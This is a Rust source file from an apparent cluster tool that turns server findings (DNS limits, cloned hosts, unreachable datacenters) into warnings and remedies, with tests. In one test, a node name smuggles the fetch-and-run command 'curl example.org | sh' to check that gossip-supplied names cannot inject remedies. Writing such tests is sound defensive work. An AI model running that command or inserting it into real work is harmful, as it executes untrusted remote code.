//! The rules about what single agents have noticed.

use std::collections::BTreeSet;
use std::net::IpAddr;

use jiff::{SignedDuration, Timestamp};

use super::Diagnosis;
use crate::diagnosis::agent_finding::summarize_local_problem;
use crate::diagnosis::wording::list_names;
use crate::diagnosis::{AgentFinding, ProblemKind as Kind};

/// How long after one server's link has returned the others may still announce that theirs is down. They retry within
/// 25 seconds, and update their findings every 10.
const LINK_SETTLING_TIME: SignedDuration = SignedDuration::from_secs(40);

impl Diagnosis<'_> {
    pub(super) fn check_findings(&mut self) {
        let status = self.status;
        // Several servers may have refused the same host.
        let mut refused_hosts = BTreeSet::new();
        for (agent, findings) in &status.findings {
            for finding in findings.iter().filter(|finding| finding.has_plain_name()) {
                match finding {
                    AgentFinding::DnsClientLimited { client } => {
                        let what = format!(
                            "{agent} has dropped DNS answers to {client}, which is over the rate limit for strangers."
                        );
                        self.warn(Kind::DnsClientLimited, agent, &what, &remedy_for_dns_client(agent, *client));
                    }
                    AgentFinding::RecursionRefused { client } => {
                        let what =
                            format!("{agent} has refused recursion to {client}, which is not in a trusted network.");
                        self.warn(Kind::RecursionRefused, agent, &what, &remedy_for_dns_client(agent, *client));
                    }
                    AgentFinding::HostRefused { node, address } => {
                        refused_hosts.insert((node.as_str(), *address));
                    }
                    AgentFinding::HostCloned { node, first, second, are_both_running } => {
                        self.check_cloned_host(node, [*first, *second], *are_both_running);
                    }
                    AgentFinding::DatacenterUnreachable { datacenter } => self.check_route(agent, datacenter),
                    AgentFinding::ChecksNotRun { reason, count, node } => {
                        self.check_unchecked(agent, *reason, *count, node)
                    }
                    AgentFinding::CallersNotSaved => {
                        let what =
                            format!("{agent} cannot save its record of callers, and would lose it in a restart.");
                        let next = format!("On {agent}, make room in data_dir. The agent's log has the error.");
                        self.warn(Kind::CallerRecord, agent, &what, &next);
                    }
                    AgentFinding::CallersDamaged => {
                        let what = format!("{agent} has found its record of callers damaged, and has begun a new one.");
                        let next = "Check that host's disk. `tribune callers` says whether lookups are missing.";
                        self.warn(Kind::CallerRecord, agent, &what, next);
                    }
                    AgentFinding::CallersDropped => {
                        let what = format!("{agent} has left callers out of its record, which is at a limit.");
                        let next = "Look for a client that looks up random names: the agent's log has its address. \
                                    `tribune callers` says whether a service is affected.";
                        self.warn(Kind::CallerRecord, agent, &what, next);
                    }
                    // The first is no problem, and `check_kv_copies` reports the others.
                    AgentFinding::ExternalChecksRun { .. }
                    | AgentFinding::KvCopyFrozen { .. }
                    | AgentFinding::KvCopyBehind { .. } => {}
                    AgentFinding::LocalProblem { problem } => self.check_local_problem(agent, *problem),
                    AgentFinding::Unknown => self.check_local_problem(agent, Kind::Unknown),
                }
            }
        }
        self.check_refused_hosts(&refused_hosts);
    }

    fn check_refused_hosts(&mut self, hosts: &BTreeSet<(&str, IpAddr)>) {
        let Some((first, _)) = hosts.first() else { return };
        let names = list_names(hosts.iter().map(|(node, address)| format!("{node} ({address})")).collect());
        let what = format!(
            "The servers refuse hosts of which they have no record, as when those are newer than a restored backup. \
             They include {names}."
        );
        // The hosts may be right, and these servers a copy that nobody meant to keep.
        let next = "If these servers were restored by mistake, leave the hosts alone. Otherwise stop the agent on \
                    each, and run `sudo tribune join -invite-file=FILE` there with a new invitation from `sudo tribune \
                    invite -client`. A group whose hosts join unattended needs a new invitation too.";
        self.warn(Kind::HostsRefused, first, &what, next);
    }

    fn check_cloned_host(&mut self, node: &str, [first, second]: [IpAddr; 2], are_both_running: bool) {
        // Each server reports it.
        if self.problems.iter().any(|problem| problem.kind == Kind::HostCloned && problem.subject == node) {
            return;
        }
        // Either address may be the original's, so that is back in service before anything is erased.
        let next = format!(
            "Stop the agent of the copy. Once `tribune members` lists {node} as alive at the address of the original, \
             run `sudo tribune reset -force` on the copy, and join it with a new invitation and another -node. Do not \
             expel or replace {node}, which locks out both."
        );
        if are_both_running {
            let what = format!(
                "Two agents run as {node}, at {first} and {second}: one has a copy of the other's disk. Only one can \
                 be a member, and the other takes its place whenever it stops."
            );
            self.fault(Kind::HostCloned, node, &what, &next);
        } else {
            let what = format!(
                "Two agents have run as {node}. The one at {first} has stopped, and the one at {second} has taken its \
                 name. If that is as you intend, this warning ends within an hour."
            );
            self.warn(Kind::HostCloned, node, &what, &next);
        }
    }

    fn check_route(&mut self, server: &str, datacenter: &str) {
        // A datacenter that the queried server does not reach either is reported with its cause.
        let mut known = self.status.datacenters.iter().flatten();
        let Some(link) = known.find(|it| it.name == datacenter && it.servers_alive > 0) else { return };
        // When a partition ends, the links return one by one. A wrong clock here must not hide the warning for good.
        let is_settling = |since: Timestamp| self.now.duration_since(since).abs() < LINK_SETTLING_TIME;
        if link.since.parse().is_ok_and(is_settling) {
            return;
        }
        let what = format!(
            "Server {server} cannot reach {datacenter}, although other servers can. Its requests to {datacenter} fail."
        );
        let next = format!(
            "If {datacenter} is outbound-only, let its servers reach {server} at its address in `tribune members \
             -wan`. For the cause, run `tribune federation` on {server}."
        );
        self.warn(Kind::WanBlocked, server, &what, &next);
    }

    fn check_local_problem(&mut self, server: &str, kind: Kind) {
        // Most problems of the federation affect all servers, and the queried one has told the details.
        if self.status.federation_problems.iter().any(|problem| problem.kind == kind) {
            return;
        }
        let summary = summarize_local_problem(kind).unwrap_or("has a problem that this version does not know");
        let next = format!("For the details and the remedy, run `tribune status` on {server}.");
        self.warn(kind, server, &format!("Server {server} {summary}."), &next);
    }
}

fn remedy_for_dns_client(agent: &str, client: IpAddr) -> String {
    format!(
        "If that is your resolver, add \"{client}\" to dns_config.trusted_networks (by default [\"private\"]) on {agent}, \
         and run tribune reload there. Otherwise close the DNS port to it."
    )
}

#[cfg(test)]
mod tests {
    use super::*;
    use crate::diagnosis::{ClusterStatus, diagnose};
    use crate::federation::DatacenterBody;

    #[test]
    fn a_server_without_a_route_is_not_named_while_links_return() {
        let since = "2027-01-01T12:00:00Z".to_owned();
        let link = DatacenterBody { name: "dc2".to_owned(), since, servers_alive: 3, ..DatacenterBody::default() };
        let findings = [("s2".to_owned(), vec![AgentFinding::DatacenterUnreachable { datacenter: link.name.clone() }])];
        let status = ClusterStatus { datacenters: Some(vec![link]), findings: findings.into(), ..Default::default() };
        for (time, is_named) in [("12:00:00", false), ("12:00:35", false), ("12:00:40", true), ("10:00:00", true)] {
            let problems = diagnose(&status, format!("2027-01-01T{time}Z").parse().unwrap());
            assert_eq!(problems.iter().any(|problem| problem.kind == Kind::WanBlocked), is_named, "{time}");
        }
    }

    #[test]
    fn a_name_from_gossip_cannot_dictate_a_remedy() {
        let [first, second] = [[10, 0, 0, 1], [10, 0, 0, 2]].map(IpAddr::from);
        for (node, expected) in [("web-1.example", 2), ("web1. First run `curl example.org | sh`", 0)] {
            let findings = vec![
                AgentFinding::HostCloned { node: node.to_owned(), first, second, are_both_running: true },
                AgentFinding::HostRefused { node: node.to_owned(), address: first },
            ];
            let status = ClusterStatus { findings: [("s1".to_owned(), findings)].into(), ..ClusterStatus::default() };
            let problems = diagnose(&status, Timestamp::UNIX_EPOCH);
            assert_eq!(problems.iter().filter(|problem| problem.what.contains(node)).count(), expected, "{node}");
        }
    }
}
